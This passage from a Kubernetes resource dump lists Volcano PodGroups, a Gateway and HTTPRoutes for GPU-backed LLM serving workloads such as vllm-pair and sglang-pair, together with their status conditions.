    name: server
    subGroupSize: 1
status: {}
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: no-plugin
  creationTimestamp: "2027-01-10T03:11:51Z"
  generation: 1
  labels:
    modelinfer.volcano.sh/name: no-plugin-0
    modelserving.volcano.sh/group-name: no-plugin-0
    modelserving.volcano.sh/name: no-plugin
    modelserving.volcano.sh/revision: 787f5d746d
  name: no-plugin-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: no-plugin
    uid: 5ed4d696-fa20-4e8d-b02f-a3043839ff36
  uid: 5394ef11-8ecf-494d-aceb-f115617dea0d
spec:
  minMember: 1
  minResources:
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: no-plugin
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status: {}
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: ranks
  creationTimestamp: "2027-01-10T03:11:38Z"
  generation: 1
  labels:
    modelinfer.volcano.sh/name: ranks-0
    modelserving.volcano.sh/group-name: ranks-0
    modelserving.volcano.sh/name: ranks
    modelserving.volcano.sh/revision: b86cccd86
  name: ranks-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: ranks
    uid: 65c2d773-3754-4025-a9c0-94458e536a31
  uid: 731bef06-e475-45a6-ae0f-436fdd6da1bf
spec:
  minMember: 1
  minResources:
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: ranks
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status: {}
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: sglang-pair
  creationTimestamp: "2027-01-10T03:11:50Z"
  generation: 1
  labels:
    modelinfer.volcano.sh/name: sglang-pair-0
    modelserving.volcano.sh/group-name: sglang-pair-0
    modelserving.volcano.sh/name: sglang-pair
    modelserving.volcano.sh/revision: 5f7f598fb6
  name: sglang-pair-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang-pair
    uid: 93c49d6d-6976-4568-860f-4bdb2344df95
  uid: dee2b343-c7bc-45a8-97d3-e740f7df0421
spec:
  minMember: 2
  minResources:
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: sglang-pair
        modelserving.volcano.sh/role: prefill
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: prefill
    subGroupSize: 1
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: sglang-pair
        modelserving.volcano.sh/role: decode
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: decode
    subGroupSize: 1
status: {}
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: user
  creationTimestamp: "2027-01-10T03:11:39Z"
  generation: 1
  labels:
    modelinfer.volcano.sh/name: user-0
    modelserving.volcano.sh/group-name: user-0
    modelserving.volcano.sh/name: user
    modelserving.volcano.sh/revision: 6fbfb6f487
  name: user-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: user
    uid: 3844a0c4-8a01-41aa-b971-8e4d6aea01f7
  uid: 691e7d55-563e-468e-aed3-c3d4c89acdeb
spec:
  minMember: 1
  minResources:
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: user
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status: {}
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: vllm-pair
  creationTimestamp: "2027-01-10T03:11:48Z"
  generation: 1
  labels:
    modelinfer.volcano.sh/name: vllm-pair-0
    modelserving.volcano.sh/group-name: vllm-pair-0
    modelserving.volcano.sh/name: vllm-pair
    modelserving.volcano.sh/revision: 6d9cc85b54
  name: vllm-pair-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: vllm-pair
    uid: 60fa1e4e-0922-4789-a07f-7b840dce5cec
  uid: 0389ce4d-ac19-44c1-bfb1-fe80900abfb8
spec:
  minMember: 2
  minResources:
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: vllm-pair
        modelserving.volcano.sh/role: prefill
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: prefill
    subGroupSize: 1
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: vllm-pair
        modelserving.volcano.sh/role: decode
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: decode
    subGroupSize: 1
status: {}
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: weights
  creationTimestamp: "2027-01-10T03:11:57Z"
  generation: 1
  labels:
    modelinfer.volcano.sh/name: weights-0
    modelserving.volcano.sh/group-name: weights-0
    modelserving.volcano.sh/name: weights
    modelserving.volcano.sh/revision: 687f965888
  name: weights-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: weights
    uid: 923ebc7b-8230-4618-894c-5b9dc416c491
  uid: 170965ab-2cbc-4820-b9a5-a54b67741882
spec:
  minMember: 1
  minResources:
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: weights
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status: {}
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: workers
  creationTimestamp: "2027-01-10T03:11:43Z"
  generation: 1
  labels:
    modelinfer.volcano.sh/name: workers-0
    modelserving.volcano.sh/group-name: workers-0
    modelserving.volcano.sh/name: workers
    modelserving.volcano.sh/revision: 7896c79699
  name: workers-0
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: workers
    uid: 6e531255-d3ac-4988-b4a9-ecb2b50c7847
  uid: 45009e02-d449-44da-9ff2-145ffde95e57
spec:
  minMember: 2
  minResources:
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: workers
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 2
status: {}
---
apiVersion: gateway.networking.k8s.io/v1
kind: Gateway
metadata:
  creationTimestamp: "2027-01-10T03:11:34Z"
  generation: 1
  name: llm
  namespace: edits
  uid: 84113f9b-bd36-477f-a2dc-2ef95d793ae7
spec:
  gatewayClassName: gangway
  listeners:
  - allowedRoutes:
      namespaces:
        from: Same
    name: http
    port: 80
    protocol: HTTP
status:
  conditions:
  - lastTransitionTime: "2027-01-10T03:11:37Z"
    message: The Gateway is accepted
    observedGeneration: 1
    reason: Accepted
    status: "True"
    type: Accepted
  - lastTransitionTime: "2027-01-10T03:11:37Z"
    message: Service llm-gangway is of type LoadBalancer, but no load balancer has
      assigned an address. If the cluster has none, install one, for example MetalLB,
      or set serviceType to ClusterIP or NodePort in the parameters of the Gateway
      or its GatewayClass
    observedGeneration: 1
    reason: AddressNotAssigned
    status: "False"
    type: Programmed
  - lastTransitionTime: "2027-01-10T03:11:37Z"
    message: All references are resolved
    observedGeneration: 1
    reason: ResolvedRefs
    status: "True"
    type: ResolvedRefs
  listeners:
  - attachedRoutes: 9
    conditions:
    - lastTransitionTime: "2027-01-10T03:11:37Z"
      message: No other listener conflicts
      observedGeneration: 1
      reason: NoConflicts
      status: "False"
      type: Conflicted
    - lastTransitionTime: "2027-01-10T03:11:37Z"
      message: The listener is accepted
      observedGeneration: 1
      reason: Accepted
      status: "True"
      type: Accepted
    - lastTransitionTime: "2027-01-10T03:11:37Z"
      message: All references are resolved
      observedGeneration: 1
      reason: ResolvedRefs
      status: "True"
      type: ResolvedRefs
    - lastTransitionTime: "2027-01-10T03:11:37Z"
      message: Service llm-gangway is of type LoadBalancer, but no load balancer has
        assigned an address. If the cluster has none, install one, for example MetalLB,
        or set serviceType to ClusterIP or NodePort in the parameters of the Gateway
        or its GatewayClass
      observedGeneration: 1
      reason: Pending
      status: "False"
      type: Programmed
    name: http
    supportedKinds:
    - group: gateway.networking.k8s.io
      kind: HTTPRoute
    - group: gateway.networking.k8s.io
      kind: GRPCRoute
---
apiVersion: gateway.networking.k8s.io/v1
kind: HTTPRoute
metadata:
  creationTimestamp: "2027-01-10T03:11:39Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: adapters
  name: adapters
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapters
    uid: a4649ea1-7de3-4a88-8bcb-90ed05db9fdf
  uid: 200e8910-0548-4cd3-92b6-87cb3a81e679
spec:
  hostnames:
  - adapters.example.com
  parentRefs:
  - group: gateway.networking.k8s.io
    kind: Gateway
    name: llm
    namespace: edits
    sectionName: http
  rules:
  - backendRefs:
    - group: ""
      kind: Service
      name: adapters
      port: 8000
      weight: 1
    matches:
    - headers:
      - name: X-Gateway-Model-Name
        type: Exact
        value: base
      path:
        type: PathPrefix
        value: /
status:
  parents:
  - conditions:
    - lastTransitionTime: "2027-01-10T03:11:40Z"
      message: The HTTPRoute is accepted
      observedGeneration: 1
      reason: Accepted
      status: "True"
      type: Accepted
    - lastTransitionTime: "2027-01-10T03:11:40Z"
      message: All references are resolved
      observedGeneration: 1
      reason: ResolvedRefs
      status: "True"
      type: ResolvedRefs
    - lastTransitionTime: "2027-01-10T03:11:41Z"
      message: '{}'
      observedGeneration: 1
      reason: Reported
      status: "True"
      type: gangway.dev/Servers
    controllerName: gangway.dev/gateway-controller
    parentRef:
      group: gateway.networking.k8s.io
      kind: Gateway
      name: llm
      namespace: edits
      sectionName: http
---
apiVersion: gateway.networking.k8s.io/v1
kind: HTTPRoute
metadata:
  creationTimestamp: "2027-01-10T03:11:52Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: no-plugin
  name: no-plugin
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: no-plugin
    uid: 5ed4d696-fa20-4e8d-b02f-a3043839ff36
  uid: 737bc0a4-68a6-492a-94bc-9e2e2193bf4f
spec:
  hostnames:
  - no-plugin.example.com
  parentRefs:
  - group: gateway.networking.k8s.io
    kind: Gateway
    name: llm
    namespace: edits
    sectionName: http
  rules:
  - backendRefs:
    - group: ""
      kind: Service
      name: no-plugin
      port: 8000
      weight: 1
    matches:
    - headers:
      - name: X-Gateway-Model-Name
        type: Exact
        value: base
      path:
        type: PathPrefix
        value: /
status:
  parents:
  - conditions:
    - lastTransitionTime: "2027-01-10T03:11:53Z"
      message: The HTTPRoute is accepted
      observedGeneration: 1
      reason: Accepted
      status: "True"
      type: Accepted
    - lastTransitionTime: "2027-01-10T03:11:53Z"
      message: All references are resolved
      observedGeneration: 1
      reason: ResolvedRefs
      status: "True"
      type: ResolvedRefs
    - lastTransitionTime: "2027-01-10T03:11:53Z"
      message: '{}'
      observedGeneration: 1
      reason: Reported
      status: "True"
      type: gangway.dev/Servers
    controllerName: gangway.dev/gateway-controller
    parentRef:
      group: gateway.networking.k8s.io
      kind: Gateway
      name: llm
      namespace: edits
      sectionName: http
---
apiVersion: gateway.networking.k8s.io/v1
kind: HTTPRoute
metadata:
  creationTimestamp: "2027-01-10T03:11:38Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: ranks
  name: ranks
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: ranks
    uid: 65c2d773-3754-4025-a9c0-94458e536a31
  uid: e60a5da9-726b-4d2a-86fb-7dd301c81d46
spec:
  hostnames:
  - ranks.example.com
  parentRefs:
  - group: gateway.networking.k8s.io
    kind: Gateway
    name: llm
    namespace: edits
    sectionName: http
  rules:
  - backendRefs:
    - group: ""
      kind: Service
      name: ranks
      port: 8000
      weight: 1
    matches:
    - headers:
      - name: X-Gateway-Model-Name
        type: Exact
        value: base
      path:
        type: PathPrefix
        value: /
status:
  parents:
  - conditions:
    - lastTransitionTime: "2027-01-10T03:11:39Z"
      message: The HTTPRoute is accepted
      observedGeneration: 1
      reason: Accepted
      status: "True"
      type: Accepted
    - lastTransitionTime: "2027-01-10T03:11:39Z"
      message: All references are resolved
      observedGeneration: 1
      reason: ResolvedRefs
      status: "True"
      type: ResolvedRefs
    - lastTransitionTime: "2027-01-10T03:11:40Z"
      message: '{}'
      observedGeneration: 1
      reason: Reported
      status: "True"
      type: gangway.dev/Servers
    controllerName: gangway.dev/gateway-controller
    parentRef:
      group: gateway.networking.k8s.io
      kind: Gateway
      name: llm
      namespace: edits
      sectionName: http
---
apiVersion: gateway.networking.k8s.io/v1
kind: HTTPRoute
metadata:
  creationTimestamp: "2027-01-10T03:11:54Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    gangway.dev/vllmservice: service
  name: service
  namespace: edits
  ownerReferences:
  - apiVersion: aiinfra.example.com/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: VLLMService
    name: service
    uid: c4e64402-d5cf-429a-a8b7-23e1872cbafd
  uid: 50c1fd61-853b-4a49-a021-d8d75cdff2bc
spec:
  hostnames:
  - service.example.com
  parentRefs:
  - group: gateway.networking.k8s.io
    kind: Gateway
    name: llm
    namespace: edits
    sectionName: http
  rules:
  - backendRefs:
    - group: ""
      kind: Service
      name: service
      port: 8000
      weight: 1
    matches:
    - headers:
      - name: X-Gateway-Model-Name
        type: Exact
        value: base
      path:
        type: PathPrefix
        value: /
status:
  parents:
  - conditions:
    - lastTransitionTime: "2027-01-10T03:11:54Z"
      message: The HTTPRoute is accepted
      observedGeneration: 1
      reason: Accepted
      status: "True"
      type: Accepted
    - lastTransitionTime: "2027-01-10T03:11:54Z"
      message: All references are resolved
      observedGeneration: 1
      reason: ResolvedRefs
      status: "True"
      type: ResolvedRefs
    - lastTransitionTime: "2027-01-10T03:11:55Z"
      message: '{}'
      observedGeneration: 1
      reason: Reported
      status: "True"
      type: gangway.dev/Servers
    controllerName: gangway.dev/gateway-controller
    parentRef:
      group: gateway.networking.k8s.io
      kind: Gateway
      name: llm
      namespace: edits
      sectionName: http
---
apiVersion: gateway.networking.k8s.io/v1
kind: HTTPRoute
metadata:
  creationTimestamp: "2027-01-10T03:11:50Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: sglang-pair
  name: sglang-pair
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang-pair
    uid: 93c49d6d-6976-4568-860f-4bdb2344df95
  uid: e3c9f88c-23cf-4edd-8365-1804c48e2fa1
spec:
  hostnames:
  - sglang-pair.example.com
  parentRefs:
  - group: gateway.networking.k8s.io
    kind: Gateway
    name: llm
    namespace: edits
    sectionName: http
  rules:
  - backendRefs:
    - group: ""
      kind: Service
      name: sglang-pair
      port: 30000
      weight: 1
    matches:
    - headers:
      - name: X-Gateway-Model-Name
        type: Exact
        value: base
      path:
        type: PathPrefix
        value: /
status:
  parents:
  - conditions:
    - lastTransitionTime: "2027-01-10T03:11:51Z"
      message: The HTTPRoute is accepted
      observedGeneration: 1
      reason: Accepted
      status: "True"
      type: Accepted
    - lastTransitionTime: "2027-01-10T03:11:51Z"
      message: All references are resolved
      observedGeneration: 1
      reason: ResolvedRefs
      status: "True"
      type: ResolvedRefs
    - lastTransitionTime: "2027-01-10T03:11:51Z"
      message: '{}'
      observedGeneration: 1
      reason: Reported
      status: "True"
      type: gangway.dev/Servers
    controllerName: gangway.dev/gateway-controller
    parentRef:
      group: gateway.networking.k8s.io
      kind: Gateway
      name: llm
      namespace: edits
      sectionName: http
---
apiVersion: gateway.networking.k8s.io/v1
kind: HTTPRoute
metadata:
  creationTimestamp: "2027-01-10T03:11:41Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: user
  name: user
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: user
    uid: 3844a0c4-8a01-41aa-b971-8e4d6aea01f7
  uid: 26bd1ac3-4215-48c7-83d9-d4000563bbce
spec:
  hostnames:
  - user.example.com
  parentRefs:
  - group: gateway.networking.k8s.io
    kind: Gateway
    name: llm
    namespace: edits
    sectionName: http
  rules:
  - backendRefs:
    - group: ""
      kind: Service
      name: user
      port: 8000
      weight: 1
    matches:
    - headers:
      - name: X-Gateway-Model-Name
        type: Exact
        value: base
      path:
        type: PathPrefix
        value: /
status:
  parents:
  - conditions:
    - lastTransitionTime: "2027-01-10T03:11:42Z"
      message: The HTTPRoute is accepted
      observedGeneration: 1
      reason: Accepted
      status: "True"
      type: Accepted
    - lastTransitionTime: "2027-01-10T03:11:42Z"
      message: All references are resolved
      observedGeneration: 1
      reason: ResolvedRefs
      status: "True"
      type: ResolvedRefs
    - lastTransitionTime: "2027-01-10T03:11:42Z"
      message: '{}'
      observedGeneration: 1
      reason: Reported
      status: "True"
      type: gangway.dev/Servers
    controllerName: gangway.dev/gateway-controller
    parentRef:
      group: gateway.networking.k8s.io
      kind: Gateway
      name: llm
      namespace: edits
      sectionName: http
---
apiVersion: gateway.networking.k8s.io/v1
kind: HTTPRoute
metadata:
  creationTimestamp: "2027-01-10T03:11:49Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: vllm-pair
  name: vllm-pair
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: vllm-pair
    uid: 60fa1e4e-0922-4789-a07f-7b840dce5cec
  uid: fa18dcc5-2d3b-417d-a07e-50430e6006af
spec:
  hostnames:
  - vllm-pair.example.com
  parentRefs:
  - group: gateway.networking.k8s.io
    kind: Gateway
    name: llm
    namespace: edits
    sectionName: http
  rules:
  - backendRefs:
    - group: ""
      kind: Service
      name: vllm-pair
      port: 8000
      weight: 1
    matches:
    - headers:
      - name: X-Gateway-Model-Name
        type: Exact
        value: base
      path:
        type: PathPrefix
        value: /
status:
  parents:
  - conditions:
    - lastTransitionTime: "2027-01-10T03:11:49Z"
      message: The HTTPRoute is accepted
      observedGeneration: 1
      reason: Accepted
      status: "True"
      type: Accepted
    - lastTransitionTime: "2027-01-10T03:11:49Z"
      message: All references are resolved
      observedGeneration: 1
      reason: ResolvedRefs
      status: "True"
      type: ResolvedRefs
    - lastTransitionTime: "2027-01-10T03:11:49Z"
      message: '{}'
      observedGeneration: 1
      reason: Reported
      status: "True"
      type: gangway.dev/Servers
    controllerName: gangway.dev/gateway-controller
    parentRef:
      group: gateway.networking.k8s.io
      kind: Gateway
      name: llm
      namespace: edits
      sectionName: http
---
apiVersion: gateway.networking.k8s.io/v1
kind: HTTPRoute
metadata:
  creationTimestamp: "2027-01-10T03:11:47Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: weights
  name: weights
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: weights
    uid: 923ebc7b-8230-4618-894c-5b9dc416c491
  uid: 6f13cef6-6e91-4ed7-8938-82dc0b6a6faa
spec:
  hostnames:
  - weights.example.com
  parentRefs:
  - group: gateway.networking.k8s.io
    kind: Gateway
    name: llm
    namespace: edits
    sectionName: http
  rules:
  - backendRefs:
    - group: ""
      kind: Service
      name: weights
      port: 8000
      weight: 1
    matches:
    - headers:
      - name: X-Gateway-Model-Name
        type: Exact
        value: base
      path:
        type: PathPrefix
        value: /
status:
  parents:
  - conditions:
    - lastTransitionTime: "2027-01-10T03:11:48Z"
      message: The HTTPRoute is accepted
      observedGeneration: 1
      reason: Accepted
      status: "True"
      type: Accepted
    - lastTransitionTime: "2027-01-10T03:11:48Z"
      message: All references are resolved
      observedGeneration: 1
      reason: ResolvedRefs
      status: "True"
      type: ResolvedRefs
    - lastTransitionTime: "2027-01-10T03:11:48Z"
      message: '{}'
      observedGeneration: 1
      reason: Reported
      status: "True"
      type: gangway.dev/Servers
    controllerName: gangway.dev/gateway-controller
    parentRef:
      group: gateway.networking.k8s.io
      kind: Gateway
      name: llm
      namespace: edits
      sectionName: http
---
apiVersion: gateway.networking.k8s.io/v1
kind: HTTPRoute
metadata:
  creationTimestamp: "2027-01-10T03:11:45Z"
  generation: 1
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: workers
  name: workers
  namespace: edits
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: workers
    uid: 6e531255-d3ac-4988-b4a9-ecb2b50c7847
  uid: b8d860f2-fbfc-4f8c-b828-cada00423b5a
spec:
  hostnames:
  - workers.example.com
  parentRefs:
  - group: gateway.networking.k8s.io
    kind: Gateway
    name: llm
    namespace: edits
    sectionName: http
  rules:
  - backendRefs:
    - group: ""
      kind: Service
      name: workers
      port: 8000
      weight: 1
    matches:
    - headers:
      - name: X-Gateway-Model-Name
        type: Exact
        value: base
      path:
        type: PathPrefix
        value: /
status:
  parents:
  - conditions:
    - lastTransitionTime: "2027-01-10T03:11:46Z"
      message: The HTTPRoute is accepted
      observedGeneration: 1
      reason: Accepted
      status: "True"
      type: Accepted
    - lastTransitionTime: "2027-01-10T03:11:46Z"
      message: All references are resolved
      observedGeneration: 1
      reason: ResolvedRefs
      status: "True"
      type: ResolvedRefs
    - lastTransitionTime: "2027-01-10T03:11:46Z"
      message: '{}'
      observedGeneration: 1
      reason: Reported
      status: "True"
      type: gangway.dev/Servers
    controllerName: gangway.dev/gateway-controller
    parentRef:
      group: gateway.networking.k8s.io
      kind: Gateway
      name: llm
      namespace: edits
      sectionName: http
